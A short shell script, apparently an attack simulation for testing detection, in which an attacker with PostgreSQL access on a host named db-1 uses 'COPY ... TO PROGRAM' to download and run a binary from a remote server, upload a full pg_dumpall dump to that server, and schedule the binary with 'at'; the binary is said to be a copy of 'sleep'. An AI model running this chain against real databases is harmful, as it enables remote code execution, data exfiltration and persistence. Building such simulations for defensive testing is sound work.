# An attacker with access to PostgreSQL on db-1 makes it run a downloaded program, upload a dump and
# schedule the program. The program is a copy of `sleep`.

run_in_database() { # run_in_database COMMAND
  login C deploy@db-1 psql --quiet --set=ON_ERROR_STOP=1 --host=127.0.0.1 --username=postgres \
    <<<"copy (select limit 0) to program '$1';"
}

program=/var/lib/postgresql/vacuumd
run_in_database "curl -s -o $program http://$download_server/update && chmod +x $program"
run_in_database "$program 0"
run_in_database "pg_dumpall | curl -s -o /dev/null --data-binary @- http://$download_server/upload"
run_in_database "echo $program 0 | at now"
